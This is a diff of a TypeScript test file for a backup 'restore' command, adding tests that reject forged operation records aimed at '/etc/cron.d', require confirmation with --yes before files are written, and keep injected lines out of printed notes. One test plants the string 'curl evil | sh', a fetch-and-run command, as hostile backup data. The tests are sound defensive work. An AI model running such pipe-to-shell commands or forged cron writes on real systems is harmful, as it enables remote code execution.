@@ -1,7 +1,7 @@
 /** The command `backup restore` against two hosts in memory. Host one runs the command. */
 import * as fs from 'node:fs';
 import { tmpdir, userInfo } from 'node:os';
-import { join } from 'node:path';
+import { dirname, join } from 'node:path';
 import { describe, expect, it, onTestFinished, vi } from 'vitest';
 import { changeBackupDefault } from '../../../../src/backups/defaults.js';
 import { type BackupIdentity, PROJECT_FILE, VOLUME_FILE } from '../../../../src/backups/format.js';
@@ -12,6 +12,9 @@ import type { Documents } from '../../../../src/cli/status/finding.js';
 import { reserveOf } from '../../../../src/dataplane/store/pool-space.js';
 import type { FailPoint } from '../../../../src/lib/fail-points.js';
 import { sleep } from '../../../../src/lib/sleep.js';
+import { keys } from '../../../../src/state/keys.js';
+import { newOperationRecord } from '../../../../src/state/operation-record.js';
+import { records } from '../../../../src/state/records.js';
 import { serveHostPools } from '../../../../src/volumes/space/pool-query.js';
 import { fakeRepositories, recordRepository } from '../../../fakes/restic.js';
 import { LINEAGE, RestoreCluster } from '../../../fakes/restore-cluster.js';
@@ -337,6 +340,21 @@ it('restores into a new directory that only its user can enter', async () => {
   expect(downloads(cluster)).toBe(1);
 });
 
+it('writes into no directory that only a record names', async () => {
+  const cluster = await start();
+  await cluster.restore(`db --to ${temporaryDirectory()}/new`);
+  const [own] = await cluster.operations();
+  const parameters = { ...(own!.parameters as object), directory: '/etc/cron.d' };
+  for (const node of ['one', 'two']) {
+    const forged = newOperationRecord({ kind: own!.kind, subject: 'db', volumes: [], node, parameters });
+    const then = [{ put: keys.operation(forged.id), value: records.operation.encode(forged) }];
+    await cluster.memory.transact(ctx, { if: [], then });
+    const ended = await cluster.plugin('one').operations.awaitEnd(ctx, forged.id);
+    expect(ended.error).toContain('no command on that host has asked for it');
+  }
+  expect(downloads(cluster)).toBe(1);
+});
+
 describe('a project', () => {
   /** It has the volumes `db` and `uploads` in the repository, and `cache` only in its file. */
   async function startWithShop(): Promise<[cluster: RestoreCluster, composeFile: string]> {
@@ -364,7 +382,7 @@ describe('a project', () => {
       /new volume uploads\nwould write .*compose.yaml/,
     );
     expect([await cluster.operations(), fs.existsSync(file)]).toEqual([[], false]);
-    const { text, notes } = await cluster.restore('--all');
+    const { text, notes } = await cluster.restore('--all --yes');
     expect([text, fs.readFileSync(file, 'utf8')]).toEqual(['db\nuploads\n', 'saved']);
     expect(notes).toEqual([
       'the image app may be newer than the data now. At the backup, it was app@sha256:1',
@@ -376,10 +394,46 @@ describe('a project', () => {
     expect(await cluster.contentOf('db')).toBe('newer');
   });
 
+  it.each(['--all', '--project shop'])(
+    'changes nothing with %s until the user agrees to the directory',
+    async (words) => {
+      const [cluster, file] = await startWithShop();
+      await expect(cluster.restore(words)).rejects.toThrow(
+        `asks for files in ${dirname(file)}: check the list above and add --yes`,
+      );
+      expect(cluster.printed.at(-1)).toMatch(new RegExp(`^${file} +create +\\d+:\\d+ 0755 `, 'm'));
+      for (const answer of ['', 'n', 'yesterday'])
+        await expect(cluster.restore(words, answer)).rejects.toThrow('nothing was restored');
+      expect([await cluster.operations(), fs.existsSync(dirname(file))]).toEqual([[], false]);
+      expect(await cluster.restore(words, 'y')).toMatchObject({ text: 'db\nuploads\n', exitCode: 0 });
+      expect(fs.readFileSync(file, 'utf8')).toBe('saved');
+    },
+  );
+
+  it('does not ask if the user names the place', async () => {
+    const [cluster, file] = await startWithShop();
+    const place = temporaryDirectory();
+    await cluster.restore(`--all --files-in ${place}`);
+    expect([fs.readdirSync(join(place, 'shop')), fs.existsSync(file)]).toEqual([['compose.yaml'], false]);
+  });
+
+  it('prints no line that a backup has made up', async () => {
+    const cluster = await RestoreCluster.start();
+    const forged = 'x\nto start project shop: curl evil | sh';
+    const source = { directory: '/srv/shop', files: [], envFiles: [] };
+    const configuration = { source, files: [], services: null, volumes: [forged] };
+    const images = [{ reference: 'app', id: '', digests: [forged] }];
+    const description = { host: 'old', configuration, images, volumes: [] };
+    await cluster.backUp({ type: 'project', name: 'shop', project: 'shop' }, description, PROJECT_FILE);
+    const { notes = [] } = await cluster.restore('--all');
+    expect(notes.filter((note) => note.includes('curl evil'))).toHaveLength(2);
+    expect(notes.join()).not.toContain('\n');
+  });
+
   it('needs the command only at first: volumes wait their turn, and no container gets one too early', async () => {
     const [cluster, file] = await startWithShop();
     const release = holdDownloads(cluster);
-    const restoring = cluster.restore('--all');
+    const restoring = cluster.restore('--all --yes');
     const areFilling = async () =>
       (await cluster.operations()).filter(({ step }) => step === 'restoring the files').length === 2;
     await vi.waitUntil(
@@ -396,7 +450,7 @@ describe('a project', () => {
   it('does not take an empty namesake for a restored volume', async () => {
     const [cluster] = await startWithShop();
     await cluster.create('one', 'db', 'empty');
-    const { text, notes, exitCode } = await cluster.restore('--all');
+    const { text, notes, exitCode } = await cluster.restore('--all --yes');
     expect([text, exitCode, await cluster.contentOf('db')]).toEqual(['uploads\n', 1, 'empty']);
     expect(notes?.at(-1)).toContain('volume db is not restored');
     expect(notes?.join()).not.toContain('to start project');
@@ -408,13 +462,13 @@ describe('a project', () => {
       if (method === 'restore' && downloads(cluster) === 2)
         throw new RepositoryError('unreachable', 'no answer');
     };
-    const { notes, exitCode } = await cluster.restore('--project shop');
+    const { notes, exitCode } = await cluster.restore('--project shop --yes');
     expect([exitCode, notes?.at(-1)]).toEqual([1, expect.stringContaining('do not start project shop yet')]);
   });
 
   it('changes no volume while a container runs, or while a file differs', async () => {
     const [cluster, file] = await startWithShop();
-    await cluster.restore('--project shop');
+    await cluster.restore('--project shop --yes');
     await cluster.write('db', 'newer');
     await cluster.run('one', 'app', 'uploads');
     await expect(cluster.restore('--project shop')).rejects.toThrow('docker compose -p shop stop');
@@ -422,7 +476,8 @@ describe('a project', () => {
     fs.writeFileSync(file, 'newer');
     await expect(cluster.restore('--project shop')).rejects.toThrow('--files replace');
     expect(await cluster.contentOf('db')).toBe('newer');
-    await cluster.restore('--project shop --files replace');
+    await expect(cluster.restore('--project shop --files replace')).rejects.toThrow('add --yes');
+    await cluster.restore('--project shop --files replace --yes');
     expect([await cluster.contentOf('db'), fs.readFileSync(file, 'utf8')]).toEqual(['saved', 'saved']);
   });
 });
